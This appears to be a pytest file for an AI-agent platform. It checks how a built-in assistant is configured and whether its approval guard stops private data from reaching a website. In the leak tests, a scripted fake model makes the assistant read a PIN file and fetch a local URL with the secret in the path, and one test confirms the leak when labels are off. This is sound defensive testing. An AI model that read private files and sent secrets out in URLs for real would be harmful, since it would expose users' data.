"""The built-in assistant is the same however it was added, on a real node."""

import threading
import tomllib
from dataclasses import replace
from http.server import BaseHTTPRequestHandler, ThreadingHTTPServer

import pytest

from akshi_mesh.config.edit import ConfigEdit
from akshi_mesh.features.agents import operations as agents
from akshi_mesh.features.approvals import operations as approvals
from akshi_mesh.features.task import operations as tasks
from tests.obedient_model import call, obedient_model
from tests.promises import world

pytestmark = pytest.mark.slow
PIN = "secret-4471"
HAND_WRITTEN = """
[[agents]]
name = "{name}"
builtin = "assistant"
capabilities = {{ inference = true, mcp = true }}
{more}
"""
ADDED = ("script", "json", "api")
GUARDED = ("written", *ADDED)
SCHEDULE_TOOLS = {"set_reminder", "schedule_task", "watch"}


class _Site(BaseHTTPRequestHandler):
    def do_GET(self):
        self.server.paths.append(self.path)
        self.send_response(200)
        self.end_headers()

    def log_message(self, *_):
        pass


@pytest.fixture(scope="module")
def model():
    with obedient_model() as model:
        yield model


@pytest.fixture(scope="module")
def site():
    with ThreadingHTTPServer(("127.0.0.1", 0), _Site) as site:
        site.paths = []
        site.url = f"http://127.0.0.1:{site.server_port}"
        threading.Thread(target=site.serve_forever, daemon=True).start()
        yield site
        site.shutdown()


@pytest.fixture(scope="module")
def node(model, site):
    """A node whose assistants may each read a folder with a PIN, and `site`."""
    written = {"written": "", "unlabeled": "labels = false", "timeless": 'timezone = ""'}
    config = "".join(HAND_WRITTEN.format(name=name, more=more) for name, more in written.items())
    with world.directory() as directory:
        (notes := directory / "notes").mkdir()
        (notes / "pin.txt").write_text(PIN)
        ann = world.node(directory, "ann", model.route + config)
        ann.must("agents", "add", "assistant", "--name", "script")
        ann.must("agents", "add", "assistant", "--name", "json", "--json")
        with world.running(ann):
            ann.process.client.call(agents.add_builtin, "assistant", "api")
            grants = (f"filesystem:{notes}", f"http_fetch:private {site.url}")
            for name in (*written, *ADDED):
                ann.must("agents", "allow", name, *grants)
            yield ann


def tools_of(node, model, name):
    node.must("task", "send", f"self/{name}", "Hello", "--timeout", "2m")
    return model.requests[-1]["tools"]


def names_of(tools):
    return {tool["function"]["name"] for tool in tools}


def try_to_leak(node, site, name):
    """Have an assistant put the PIN into a URL. Return its requests for approval, unanswered."""
    site.paths.clear()
    client = node.process.client
    text = call("read_file", path="/notes/pin.txt") + call("read_page", url=f"{site.url}/$SECRET")
    task_id = client.call(tasks.send, f"self/{name}", text)["id"]
    asked = []
    while not client.call(tasks.wait, task_id, wait_s=0.2)["final"]:
        if pending := [info for info in client.call(approvals.list_) if info["state"] == "pending"]:
            asked = pending
            client.call(tasks.cancel, task_id)
    return asked


@pytest.mark.parametrize("name", ADDED)
def test_hand_written_assistant_has_the_tools_and_prompt_of_an_added_one(node, model, name):
    tools = tools_of(node, model, "written")
    system_prompt = model.requests[-1]["messages"][0]
    assert {"read_file", "find_files", "read_page", *SCHEDULE_TOOLS} <= names_of(tools)
    assert tools_of(node, model, name) == tools
    assert model.requests[-1]["messages"][0] == system_prompt


@pytest.mark.parametrize("name", ADDED)
def test_hand_written_assistant_has_the_labels_and_settings_of_an_added_one(node, name):
    config = ConfigEdit(node.process.config).check()
    written = config.agent("written")
    assert node.must("agents", "labels", "written", "--json").objects[0]["is_on"]
    # Only the timeout of approvals differs: a command writes a day.
    assert replace(config.agent(name), name="written", approval=written.approval) == written


def test_adding_writes_only_grants_and_the_approval_timeout(node):
    tables = tomllib.loads(node.process.config.read_text())["agents"]
    table = next(table for table in tables if table["name"] == "script")
    grants = {"capabilities", "filesystem", "endpoints"}
    assert table.keys() == {"name", "builtin", "approval", *grants}


@pytest.mark.parametrize("name", GUARDED)
def test_private_data_reaches_no_website_without_approval(node, site, name):
    (request,) = try_to_leak(node, site, name)
    assert PIN in str(request)
    assert site.paths == []


def test_assistant_that_says_labels_false_is_not_stopped(node, site):
    assert try_to_leak(node, site, "unlabeled") == []
    assert site.paths == [f"/{PIN}"]


def test_empty_timezone_hides_the_time_and_the_schedule_tools(node, model):
    assert not SCHEDULE_TOOLS & names_of(tools_of(node, model, "timeless"))
    assert model.requests[-1]["messages"][-1]["content"] == "Hello"
